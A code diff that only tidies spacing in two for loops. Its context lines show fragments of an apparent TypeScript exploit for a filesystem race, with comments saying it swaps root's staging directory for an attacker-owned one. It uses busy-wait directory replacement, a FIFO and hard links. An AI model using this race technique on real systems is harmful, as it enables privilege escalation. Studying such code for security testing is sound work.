@@ -50,7 +50,7 @@ function bait(path: string): void {
 
 /** Replaces root's staging directory with one that the attacker owns. */
 function eavesdrop(): void {
-  for (let tries = 0; tries < 2_000 && !fs.existsSync(fresh); ) tries += 1;
+  for (let tries = 0; tries < 2_000 && !fs.existsSync(fresh);) tries += 1;
   fs.rmdirSync(fresh);
   fs.mkdirSync(fresh);
   for (let tries = 0; tries < 1_000; tries += 1) {
@@ -88,7 +88,7 @@ execFileSync('mkfifo', ['pipe']);
 // Without this, attacks that need a hard link would fail silently.
 fs.linkSync(`${outside}/shared`, item);
 say('ready');
-for (let restedMs = performance.now(); process.ppid === parent; ) {
+for (let restedMs = performance.now(); process.ppid === parent;) {
   clear(item);
   clear(fresh);
   attempt(() => put(item, standing as Standing));
